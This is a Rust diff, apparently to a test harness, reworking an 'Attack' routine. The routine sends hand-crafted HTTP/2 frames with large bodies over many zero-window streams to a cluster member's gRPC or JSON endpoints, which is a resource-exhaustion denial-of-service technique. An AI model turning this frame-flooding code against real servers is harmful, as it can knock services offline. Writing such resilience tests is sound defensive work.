@@ -26,7 +26,7 @@ const PING: u8 = 6;
 const END_STREAM: u8 = 1;
 const END_HEADERS: u8 = 4;
 const FRAME_BYTES_MAX: usize = 16 * 1024;
-/// Fits into the window of a stream, and ten of them into that of a connection.
+/// Ten of them fit into the window of a connection.
 const LARGE_BYTES: usize = 1_000_000;
 
 const HEALTH_WATCH: &str = "/grpc.health.v1.Health/Watch";
@@ -164,7 +164,8 @@ impl Attack {
         cluster.done()
     }
 
-    fn frames(&self) -> Vec<u8> {
+    /// One frame for each call in each round, so that the member can open the windows of the streams in between.
+    fn frames(&self) -> Vec<Vec<u8>> {
         let kind = if self.path.starts_with("/v3/") { "application/json" } else { "application/grpc" };
         let token = "t".repeat(self.token_bytes);
         // `:method: POST` and `:scheme: http` are in HPACK's static table.
@@ -176,22 +177,18 @@ impl Attack {
             literal(&mut head, name);
             literal(&mut head, value);
         }
-        let mut frames = Vec::new();
-        for stream in (0..self.calls).map(|number| 2 * number + 1) {
-            frames.extend(frame(HEADERS, END_HEADERS, stream, &head));
-            for piece in self.body.chunks(FRAME_BYTES_MAX) {
-                frames.extend(frame(DATA, 0, stream, piece));
-            }
-            if self.ends {
-                frames.extend(frame(DATA, END_STREAM, stream, &[]));
-            }
-        }
-        frames
+        let for_each_call = |kind, flags, payload: &[u8]| -> Vec<u8> {
+            (0..self.calls).flat_map(|number| frame(kind, flags, 2 * number + 1, payload)).collect()
+        };
+        let mut rounds = vec![for_each_call(HEADERS, END_HEADERS, &head)];
+        rounds.extend(self.body.chunks(FRAME_BYTES_MAX).map(|piece| for_each_call(DATA, 0, piece)));
+        rounds.extend(self.ends.then(|| for_each_call(DATA, END_STREAM, &[])));
+        rounds
     }
 }
 
 /// Sends `calls` on a new connection whose streams have no window, and waits until the member has received them.
-fn send(address: SocketAddr, calls: &[u8]) -> anyhow::Result<TcpStream> {
+fn send(address: SocketAddr, calls: &[Vec<u8>]) -> anyhow::Result<TcpStream> {
     let mut socket = TcpStream::connect(address)?;
     socket.set_nodelay(true)?;
     socket.set_read_timeout(Some(PATIENCE))?;
@@ -199,7 +196,7 @@ fn send(address: SocketAddr, calls: &[u8]) -> anyhow::Result<TcpStream> {
     exchange(&mut socket, &frame(SETTINGS, 0, 0, &[0, 4, 0, 0, 0, 0]))?;
     exchange(&mut socket, &frame(SETTINGS, 1, 0, &[]))?;
     // The member may close the connection at any time.
-    drop(exchange(&mut socket, calls));
+    drop(calls.iter().try_for_each(|round| exchange(&mut socket, round)));
     Ok(socket)
 }
 
